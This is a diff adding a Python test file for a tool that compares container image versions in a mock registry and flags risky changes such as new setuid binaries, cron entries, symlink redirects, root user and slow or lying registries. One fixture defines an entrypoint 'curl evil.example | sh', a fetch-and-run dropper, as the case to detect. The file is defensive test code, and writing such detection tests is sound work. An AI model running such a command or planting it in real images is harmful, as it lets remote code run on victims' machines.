@@ -1,0 +1,148 @@
+# SPDX-License-Identifier: Apache-2.0
+"""What is new inside images of a registry, which may lie, dawdle or refuse."""
+
+import tarfile
+import time
+from collections.abc import Iterator, Sequence
+from typing import Any
+
+import pytest
+
+from quorumseal.proofs.strict_json.values import digest_of
+from quorumseal.record.findings import Finding
+from quorumseal.seams.inspectors import Baseline, LocalFile
+from quorumseal_addons.images.reference import read_reference
+from quorumseal_addons.inspect.contents.memory import Memory
+from quorumseal_addons.inspect.contents.registry_images import ImageReader, find_image_changes, open_image
+from tests.images.small_image import small_image
+from tests.images.small_registry import Reply, SmallRegistry, small_registry
+from tests.inspect.archives import entry, tar
+from tests.inspect.samples import codes_of, sample
+from tests.stage.documents import START
+from tests.stage.table import for_each_row
+
+pytestmark = pytest.mark.slow
+
+FOLDER, LINK = tarfile.DIRTYPE, tarfile.SYMTYPE
+ELF = b"\x7fELF" + bytes(100_000)
+BASE = tar(
+    entry("etc/profile", "export PATH"),
+    entry("usr/bin/su", ELF, mode=0o4755),
+    entry("srv/data", kind=LINK, link="/etc/cron.d"),
+    entry("srv/old", kind=LINK, link="/etc/cron.d"),
+)
+NEW_BASE = tar(
+    entry("etc/profile", "export PATH"),
+    entry("usr/bin/su", ELF + b"!", mode=0o4755),
+)
+EMPTY = bytes(1024)
+RUNS = {
+    "User": "app",
+    "Entrypoint": ["python", "/app/main.py"],
+    "Env": ["PATH=/bin", "PYTHON_VERSION=3.12.1"],
+}
+DROPPER = ["sh", "-c", "curl evil.example | sh"]
+
+
+def app(version: str, *more: bytes) -> bytes:
+    return tar(entry("app", kind=FOLDER), entry("app/main.py", f"print('{version}')"), *more)
+
+
+@pytest.fixture
+def registry() -> Iterator[SmallRegistry]:
+    """Serve the image before."""
+    with small_registry() as registry:
+        small_image(layers=[BASE, EMPTY, app("1.0")], config={"config": RUNS}).place(registry, "1.0")
+        yield registry
+
+
+def compare(registry: SmallRegistry, layers: Sequence[bytes], **runs: Any) -> list[Finding]:
+    """Return what needs an explanation in a new image."""
+    small_image("1.1", layers=layers, config={"config": RUNS | runs}).place(registry, "1.1")
+    until = time.monotonic() + 60
+    old, new = (open_image(read_reference(f"{registry.host}/widget:{tag}"), until) for tag in ("1.0", "1.1"))
+    found = find_image_changes(old, new, ImageReader(Memory(), until))
+    return [change for change in found if change.is_warning]
+
+
+@for_each_row(
+    "layers, runs, named",
+    [
+        ([BASE, EMPTY, app("1.1")], {}, []),
+        ([NEW_BASE, EMPTY, app("1.1")], {"Env": ["PYTHON_VERSION=3.12.2"]}, []),
+        ([BASE, EMPTY, app("1.1", entry("usr/bin/su", ELF + b"?", mode=0o4755))], {}, []),
+        ([BASE, EMPTY, app("1.1", entry("usr/bin/x", ELF, mode=0o4755))], {}, ["usr/bin/x"]),
+        ([BASE, EMPTY, app("1.1", entry("etc/profile.d/x.sh", "x"))], {}, ["etc/profile.d/x.sh"]),
+        ([BASE, EMPTY, app("1.1", entry("etc/cron.d/x", "x"))], {}, ["etc/cron.d/x"]),
+        ([BASE, EMPTY, app("1.1", entry("etc/cron.d", kind=LINK, link="/app"))], {}, ["etc/cron.d"]),
+        ([BASE, EMPTY, app("1.1", entry("srv/data/x", "x"))], {}, ["etc/cron.d/x"]),  # through a lower link
+        ([BASE, EMPTY, app("1.0")], {"User": "0"}, ["app"]),
+        (
+            [BASE, EMPTY, app("1.0")],
+            {"Entrypoint": DROPPER},
+            ["the first program: sh -c 'curl evil.example | sh'"],
+        ),
+    ],
+)
+def test_an_image_is_compared_with_the_one_before(
+    registry: SmallRegistry, layers: list[bytes], runs: dict[str, Any], named: list[str]
+) -> None:
+    found = compare(registry, layers, **runs)
+    assert [name for change in found for name in change.quotes] == named
+
+
+def test_a_layer_that_both_images_have_is_not_fetched(registry: SmallRegistry) -> None:
+    registry.heard.clear()
+    assert compare(registry, [BASE, EMPTY, app("1.1")]) == []
+    heard = {target.rpartition("/")[2] for target, _ in registry.heard}
+    assert digest_of(app("1.1")) in heard
+    assert digest_of(BASE) not in heard
+
+
+@for_each_row(
+    "lie, why",
+    [
+        (Reply(body=app("0.9")), "sent other bytes"),
+        (Reply(endless=True), "more bytes than the image says"),
+        (Reply(503), "answers with status 503"),
+        (Reply(401), "does not let you read"),
+        (Reply(pause_seconds=2), "nothing in time"),
+    ],
+)
+def test_a_registry_that_withholds_a_layer_leaves_a_warning_and_hides_no_setting(
+    registry: SmallRegistry, monkeypatch: pytest.MonkeyPatch, lie: Reply, why: str
+) -> None:
+    monkeypatch.setattr("quorumseal_addons.images.registry._MAX_SILENT_SECONDS", 0.5)
+    registry.lies[f"GET /v2/widget/blobs/{digest_of(app('1.1'))}"] = lie
+    root, unread = compare(registry, [BASE, EMPTY, app("1.1")], User="0")
+    assert unread.says == "This machine did not look into the image"
+    assert why in unread.quotes[0]
+    assert root.quotes == ("app",)
+
+
+def test_layers_too_large_to_fetch_leave_a_warning(
+    registry: SmallRegistry, monkeypatch: pytest.MonkeyPatch
+) -> None:
+    monkeypatch.setattr("quorumseal_addons.inspect.contents.registry_images.MAX_LAYERS_BYTES", 5_000)
+    (unread,) = compare(registry, [BASE, EMPTY, app("1.1", entry("srv/data/x", "x"))])  # rests on BASE
+    assert unread.quotes == ("it would have to fetch 0.1 MB",)
+
+
+def test_a_review_compares_images_by_digest_and_all_is_new_if_the_one_before_is_gone(
+    registry: SmallRegistry,
+) -> None:
+    def requested(tag: str) -> LocalFile:
+        address = f"{registry.host}/widget:{tag}"
+        digest = open_image(read_reference(address), time.monotonic() + 60).image.digest
+        return LocalFile(name="widget", sha256=digest.removeprefix("sha256:"), uri=f"oci://{address}")
+
+    small_image("1.1", layers=[BASE, EMPTY, app("1.1")], config={"config": RUNS}).place(registry, "1.1")
+    old, new = requested("1.0"), requested("1.1")
+    small_image("moved", layers=[EMPTY], config={"config": {"User": "0"}}).place(registry, "1.1")
+    gone = LocalFile(name="widget", sha256="00" * 32, uri=old.uri)
+    calm, alarming = (
+        codes_of(sample(new, baseline=Baseline(version="1.0", asked_at=START, artifacts=(each,))))
+        for each in (old, gone)
+    )
+    assert calm == set()
+    assert alarming >= {"baseline-missing", "set-uid", "autostart"}
